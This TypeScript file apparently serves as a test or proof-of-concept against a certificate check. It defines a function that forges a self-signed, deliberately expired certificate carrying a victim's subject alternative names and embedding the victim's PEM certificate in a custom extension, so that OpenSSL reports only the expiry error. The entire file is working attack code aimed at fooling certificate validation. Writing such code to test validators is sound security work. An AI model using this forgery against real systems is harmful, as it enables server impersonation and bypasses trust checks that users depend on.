/** Forges a certificate that hides another one (tls/check-proven-certificate). */
import 'reflect-metadata';
import { createPrivateKey, createPublicKey, webcrypto } from 'node:crypto';
import { Extension, X509Certificate, X509CertificateGenerator } from '@peculiar/x509';

const ALGORITHM = { name: 'ECDSA', namedCurve: 'P-256', hash: 'SHA-256' };
const ALTERNATIVE_NAMES = '2.5.29.17';

/**
 * Returns a self-signed certificate for `keyPem` that has the victim's names, and the victim's
 * certificate in an extension. It has expired, because OpenSSL then reports only that error.
 */
export async function nestCertificate(victimPem: string, keyPem: string): Promise<string> {
  const pkcs8 = createPrivateKey(keyPem).export({ type: 'pkcs8', format: 'der' });
  const certificate = await X509CertificateGenerator.create({
    subject: 'CN=attacker',
    issuer: 'CN=attacker',
    notBefore: new Date(0),
    notAfter: new Date(1_000),
    signingAlgorithm: ALGORITHM,
    publicKey: createPublicKey(keyPem).export({ type: 'spki', format: 'der' }),
    signingKey: await webcrypto.subtle.importKey('pkcs8', pkcs8, ALGORITHM, false, ['sign']),
    extensions: [
      ...new X509Certificate(victimPem).getExtensions(ALTERNATIVE_NAMES),
      new Extension('1.2.3.4', false, Buffer.from(`\n${victimPem}\n`)),
    ],
  });
  return certificate.toString('pem');
}
